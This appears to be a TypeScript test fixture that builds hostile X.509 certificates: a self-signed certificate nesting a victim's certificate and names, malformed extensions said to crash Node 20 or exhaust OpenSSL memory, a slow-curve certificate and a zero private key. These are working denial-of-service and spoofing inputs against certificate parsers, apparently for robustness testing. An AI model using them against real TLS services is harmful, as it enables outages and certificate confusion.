/** Certificates that an attacker could make. */
import 'reflect-metadata';
import { createPrivateKey, createPublicKey, webcrypto } from 'node:crypto';
import { Extension, X509Certificate, X509CertificateGenerator } from '@peculiar/x509';

const ALGORITHM = { name: 'ECDSA', namedCurve: 'P-256', hash: 'SHA-256' };
const ALTERNATIVE_NAMES = '2.5.29.17';

/**
 * Returns a self-signed certificate for `keyPem` that has the victim's names, and the victim's
 * certificate in an extension. It has expired, because OpenSSL then reports only that error.
 */
export function nestCertificate(victimPem: string, keyPem: string): Promise<string> {
  return selfSign(keyPem, [
    ...new X509Certificate(victimPem).getExtensions(ALTERNATIVE_NAMES),
    new Extension('1.2.3.4', false, Buffer.from(`\n${victimPem}\n`)),
  ]);
}

/** Its extended key usage crashes `getPeerCertificate` in Node 20. */
export function forgeLongKeyUsage(keyPem: string): Promise<string> {
  const value = Buffer.from(`3082025d068202592a${'01'.repeat(600)}`, 'hex');
  return selfSign(keyPem, [new Extension('2.5.29.37', false, value)]);
}

/** Has 4,096 empty host names, which take OpenSSL 50 times their size in memory. */
export function forgeManyNames(keyPem: string): Promise<string> {
  const value = Buffer.from(`30822000${'8200'.repeat(4_096)}`, 'hex');
  return selfSign(keyPem, [new Extension(ALTERNATIVE_NAMES, false, value)]);
}

async function selfSign(keyPem: string, extensions: Extension[]): Promise<string> {
  const pkcs8 = createPrivateKey(keyPem).export({ type: 'pkcs8', format: 'der' });
  const certificate = await X509CertificateGenerator.create({
    subject: 'CN=attacker',
    issuer: 'CN=attacker',
    notBefore: new Date(0),
    notAfter: new Date(1_000),
    signingAlgorithm: ALGORITHM,
    publicKey: createPublicKey(keyPem).export({ type: 'spki', format: 'der' }),
    signingKey: await webcrypto.subtle.importKey('pkcs8', pkcs8, ALGORITHM, false, ['sign']),
    extensions,
  });
  return certificate.toString('pem');
}

/** Has compressed points on a curve over the prime 15 · 2^654 + 1, where square roots are slow. */
export const SLOW_CERTIFICATE = `-----BEGIN CERTIFICATE-----
MIICMDCCAdWgAwIBAgIBATAKBggqhkjOPQQDAjAMMQowCAYDVQQDDAF5MB4XDTIw
MDEwMTAwMDAwMFoXDTQwMDEwMTAwMDAwMFowDDEKMAgGA1UEAwwBeDCCAYEwggEm
BgcqhkjOPQIBMIIBGQIBATBeBgcqhkjOPQEBAlMDwAAAAAAAAAAAAAAAAAAAAAAA
AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
AAAAAAAAAAAAAAAAAAAAATAGBAEBBAEBBFQCAAAAAAAAAAAAAAAAAAAAAAAAAAAA
AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
AAAAAAAAAAAAAAAAAAcCUwPAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
AAABAgEBA1UAAgAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAHMAoG
CCqGSM49BAMCA0kAMEYCIQDfdo3FbiSk9vjhN9AAZ+1eYrvxmGVt6tQeulJXsTpk
sQIhAMYP8oLKCFCtDe1dS3YeHE/QZaPqX7a90gVhmlVkelSn
-----END CERTIFICATE-----
`;

/** The scalar 0 on P-256, and its public key. OpenSSL can sign with it, but cannot export it. */
export function pointAtInfinity() {
  const label = 'EC PRIVATE KEY';
  const der = Buffer.from('3012020101040100a00a06082a8648ce3d030107', 'hex');
  const cert = `-----BEGIN CERTIFICATE-----
MIHDMGugAwIBAgIBATAKBggqhkjOPQQDAjAMMQowCAYDVQQDDAFhMB4XDTIwMDEw
MTAwMDAwMFoXDTQwMDEwMTAwMDAwMFowDDEKMAgGA1UEAwwBYTAZMBMGByqGSM49
AgEGCCqGSM49AwEHAwIAADAKBggqhkjOPQQDAgNIADBFAiAXCYNc0qma2il9D2E0
+NVJ/Q9dUBPF606TXOSjtKd2qwIhAKrpEwUQ/q0aGt2xVhUMfNErC7xEPIYw4nYs
WvabgOWB
-----END CERTIFICATE-----
`;
  return {
    cert,
    key: `-----BEGIN ${label}-----\n${der.toString('base64')}\n-----END ${label}-----`,
  };
}
